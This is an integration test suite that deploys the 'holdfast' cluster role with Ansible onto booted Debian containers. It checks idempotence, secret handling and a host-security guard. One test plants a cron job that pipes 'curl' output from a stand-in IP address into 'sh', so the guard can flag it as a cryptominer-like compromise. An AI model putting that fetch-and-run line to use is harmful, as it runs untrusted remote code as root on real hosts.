"""Tests the role on booted Debian containers with systemd, sshd, sudo, the real package and the guard.

The test runs as root in namespaces of its own, so the containers and their network end with it. Ansible logs in as
`deploy` with a key, and runs the playbook of examples/site/ansible.
"""

import json
import os
import re
import subprocess
import tempfile
import unittest
from pathlib import Path

from support import ROOT, WORK, changes, run, until, write_json

PLAYBOOK = ROOT / "examples/site/ansible/hosts.yml"
OWN_FILES = ["/srv/deploy/.ssh/authorized_keys", "/etc/sudoers.d/deploy"]
JOIN_TOKEN = re.compile("hf1[0-9a-f]{40}")
GUARD_ALARMS = ("host-changed", "host-suspicious", "host-exposed", "host-file-damaged", "guard-silent")
SUDO_RULE = "deploy ALL=(ALL) NOPASSWD: ALL\n"


def own_control_group():
    mount = run("findmnt", "--types", "cgroup2", "--first-only", "--noheadings", "--output", "TARGET").stdout.strip()
    return mount + re.search("^0::(.*)", Path("/proc/self/cgroup").read_text(), re.MULTILINE).group(1)


class Container:
    """A fresh Debian on the bridge `lan`."""

    def __init__(self, name, number, key):
        self.name = name
        self.address = f"10.77.0.{number}"
        self.root = WORK / name
        self.root.mkdir()
        run("tar", "-xf", os.environ["HOLDFAST_ANSIBLE_DEBIAN"], "--numeric-owner", "-C", self.root)

        run("chroot", self.root, "useradd", "--create-home", "--home-dir", "/srv/deploy", "--password", "*", "deploy")
        self.write(OWN_FILES[0], key)
        self.write(OWN_FILES[1], SUDO_RULE)
        self.write("/etc/hostname", f"{name}\n")
        self.write("/etc/hosts", f"127.0.0.1 localhost {name}\n")
        self.write("/etc/machine-id", f"{number:032x}\n")
        # The containers cannot reach a mirror, and the base system has what the package depends on.
        self.write("/etc/apt/sources.list", "")
        self.write("/etc/dpkg/dpkg.cfg.d/fast", "force-unsafe-io\n")

        # tests/fixtures/debian/container.sh explains these options.
        options = "-q --register=no --keep-unit --timezone=off --console=pipe --network-bridge=lan --boot".split()
        sensors = "--system-call-filter=fanotify_init fanotify_mark perf_event_open"
        # Containers in one control group would share the groups of their units, and end each other's processes.
        self.group = Path(tempfile.mkdtemp(prefix="holdfast-test-", dir=own_control_group()))
        enter = ["sh", "-ec", 'echo $$ >"$0/cgroup.procs"; exec "$@"', self.group]
        with open(WORK / f"{name}.console", "w", encoding="utf-8") as console:
            self.process = subprocess.Popen(
                [*enter, "systemd-nspawn", *options, sensors, f"--machine={name}", "-D", self.root],
                env=os.environ | {"SYSTEMD_NSPAWN_UNIFIED_HIERARCHY": "1"},
                stdin=subprocess.DEVNULL,
                stdout=console,
                stderr=console,
            )

    def write(self, path, text):
        file = self.root / path.lstrip("/")
        file.parent.mkdir(exist_ok=True)
        file.write_text(text)

    def wait_for_boot(self):
        children = ["pgrep", "-P", self.process.pid, "-x", "systemd"]
        self.init = until(f"{self.name} has an init process", lambda: run(*children, check=False).stdout.strip())
        state = "systemctl is-system-running"
        until(f"{self.name} has booted", lambda: self.shell(state, check=False).strip() in ("running", "degraded"))
        self.shell(f"ip address add {self.address}/24 dev host0; ip link set host0 up")

    def shell(self, script, check=True):
        path = "PATH=/usr/sbin:/usr/bin:/sbin:/bin"
        return run("nsenter", "--all", "--target", self.init, "env", "-i", path, "sh", "-ec", script, check=check).stdout

    def holdfast(self, command, check=True):
        return json.loads(self.shell(f"holdfast {command} --json", check=check))

    def is_member(self):
        return (self.root / "var/lib/holdfast/holdfast.toml").exists()

    def power_off(self):
        self.process.terminate()
        self.process.wait()
        # On a host that also has the first version of control groups, systemd-nspawn copies the group there.
        run("find", "/sys/fs/cgroup", "-ignore_readdir_race", "-type", "d", "-path", f"*/{self.group.name}*", "-delete", check=False)


class Role(unittest.TestCase):
    maxDiff = None

    def setUp(self):
        run("sh", "-ec", "ip link add lan type bridge; ip address add 10.77.0.254/24 dev lan; ip link set lan up")
        run("ssh-keygen", "-q", "-t", "ed25519", "-N", "", "-f", WORK / "key")
        key = (WORK / "key.pub").read_text()

        self.hosts = []
        for number, name in enumerate(["alpha", "beta", "gamma"], 1):
            self.hosts.append(Container(name, number, key))
            self.addCleanup(self.hosts[-1].power_off)
        for host in self.hosts:
            host.wait_for_boot()

        self.variables = {host.name: {"ansible_host": host.address, "holdfast_address": host.address} for host in self.hosts}
        self.output = ""

    def play(self, *options, check=True):
        """Runs the playbook, and returns its output. With -vvv, that has everything that the hosts have answered."""
        common = {
            "ansible_user": "deploy",
            "ansible_ssh_private_key_file": str(WORK / "key"),
            "ansible_ssh_common_args": "-F none -o StrictHostKeyChecking=no -o UserKnownHostsFile=/dev/null",
            "ansible_python_interpreter": "/usr/bin/python3",
            "holdfast_package": os.environ["HOLDFAST_ANSIBLE_PACKAGE"],
            "holdfast_disks": ["/srv/disk0:1G"],
            "holdfast_guard_accept": OWN_FILES,
        }
        inventory = write_json(WORK / "hosts.json", {"holdfast": {"hosts": self.variables, "vars": common}})
        done = run("ansible-playbook", "-vvv", "-i", inventory, PLAYBOOK, *options, check=check, env={"ANSIBLE_PIPELINING": "1"})
        self.output += done.stdout + done.stderr
        (WORK / "role.log").write_text(self.output)
        return done.stdout

    def assert_refused(self, reason):
        """Checks that the playbook fails for the host alpha, which stays outside the cluster."""
        output = self.play("--limit", "alpha", check=False)
        self.assertTrue(re.search(f"(?s)(fatal|failed): .*{reason}.*failed=1", output), output[-3000:])
        self.assertFalse(self.hosts[0].is_member())

    def test_fresh_hosts_become_one_cluster_without_upsetting_the_guard(self):
        alpha, beta, gamma = self.hosts

        self.assertEqual(changes(self.play("--check")), {"alpha": 2, "beta": 2, "gamma": 2})
        self.assertFalse((alpha.root / "usr/bin/holdfast").exists())

        # The first host of the inventory comes last, as it would after a reinstallation. The second cannot create a cluster.
        self.variables["beta"] |= {"holdfast_tie_breaker": True, "holdfast_disks": []}
        self.variables["gamma"] |= {"holdfast_host_name": "rack2-a", "holdfast_management_address": "10.78.0.3"}
        gamma.shell("ip address add 10.78.0.3/24 dev host0")
        self.play("--limit", "beta,gamma")
        self.check_that_a_new_host_creates_no_second_cluster()
        self.check_that_apt_removes_nothing()
        self.check_that_a_suspect_host_gets_no_secrets()
        self.check_that_a_disk_with_data_is_refused()
        self.variables["alpha"]["holdfast_wipe_disks"] = True
        self.play("--limit", "alpha")

        until("all hosts vote", lambda: [host["voter"] for host in alpha.holdfast("host ls")] == [True] * 3)
        self.assertEqual([host["name"] for host in alpha.holdfast("host ls")], ["rack2-a", "beta", "alpha"])
        self.assertEqual(alpha.holdfast("host show rack2-a")["api"], "10.78.0.3:7402")
        self.assertTrue(alpha.holdfast("host show beta")["tie_breaker"])
        self.assertEqual([disk["state"] for disk in beta.holdfast("disk ls")], ["ok"] * 2)
        self.assertEqual([token["used_by"] for token in gamma.holdfast("join-token ls")], ["beta", "alpha"])

        self.assertEqual(changes(self.play()), {"alpha": 0, "beta": 0, "gamma": 0})
        self.check_the_guards()
        self.check_that_no_token_was_logged()
        self.check_that_two_clusters_are_refused()

    def check_that_a_new_host_creates_no_second_cluster(self):
        for name in ("beta", "gamma"):
            self.variables[name]["ansible_port"] = 9
        self.assert_refused("No cluster is created while these hosts do not answer")
        for name in ("beta", "gamma"):
            del self.variables[name]["ansible_port"]

    def check_that_apt_removes_nothing(self):
        alpha = self.hosts[0]
        alpha.shell("mkdir -m 755 /srv/rival /srv/rival/DEBIAN")
        fields = "Package: rival\nVersion: 1\nArchitecture: all\nMaintainer: none\nDescription: none\nConflicts: holdfast\n"
        alpha.write("/srv/rival/DEBIAN/control", fields)
        alpha.shell("dpkg-deb --build /srv/rival; dpkg --install /srv/rival.deb")
        self.assert_refused("remove is disabled")
        alpha.shell("dpkg --status rival; dpkg --purge rival")

    def check_that_two_clusters_are_refused(self):
        alpha = self.hosts[0]
        alpha.shell("systemctl stop holdfast.socket holdfast.service; rm -r /var/lib/holdfast/*")
        alpha.shell(f"holdfast init --addr {alpha.address} --disk /srv/disk1:1G")
        output = self.play("--limit", "alpha", check=False)
        self.assertTrue(re.search("(?s)fatal: .*different clusters: alpha is in .*failed=1", output), output[-3000:])

    def check_that_a_suspect_host_gets_no_secrets(self):
        alpha = self.hosts[0]
        alpha.write("/etc/cron.d/miner", "@daily root curl http://192.0.2.66/x | sh\n")
        self.variables["alpha"]["holdfast_guard_accept"] = [*OWN_FILES, "/etc/cron.d/miner"]
        self.assert_refused("The guard has critical findings in /etc/cron.d/miner")
        (alpha.root / "etc/cron.d/miner").unlink()

    def check_that_a_disk_with_data_is_refused(self):
        alpha = self.hosts[0]
        disk = alpha.root / "srv/disk0"
        run("mkfs.ext4", "-q", disk, "1G")
        self.assert_refused("holdfast join failed: .*--wipe-disk")
        run("e2fsck", "-n", disk)

    def check_the_guards(self):
        for host in self.hosts:
            report = host.holdfast("guard check", check=False)
            self.assertEqual([it for it in report["findings"] if it["level"] != "note"], [], host.name)
            self.assertEqual(host.shell("systemctl is-enabled holdfast.socket holdfast.service").split(), ["enabled"] * 2)

        # The journals also have the findings that have ended. Only the planted job may be among them.
        for host in self.hosts:
            lines = host.shell("journalctl -u holdfast-guard -o cat").splitlines()
            self.assertEqual([line for line in lines if "critical" in line and "miner" not in line], [], host.name)

        beta = self.hosts[1]
        until("the cluster sees all guards", lambda: all(it.get("guard", {}).get("running") for it in beta.holdfast("host ls")))
        self.assertEqual([alarm for alarm in beta.holdfast("alarm ls") if alarm["code"] in GUARD_ALARMS], [])

    def check_that_no_token_was_logged(self):
        self.assertTrue("Run holdfast join" in self.output)
        self.assertIsNone(JOIN_TOKEN.search(self.output))
        for host in self.hosts:
            # sudo logs each command with its arguments, and so does every module without `no_log`.
            journal = host.shell("journalctl -o cat --all")
            self.assertTrue("Invoked with _raw_params=holdfast status" in journal, "the journal lacks the modules' arguments")
            self.assertIsNone(JOIN_TOKEN.search(journal), host.name)
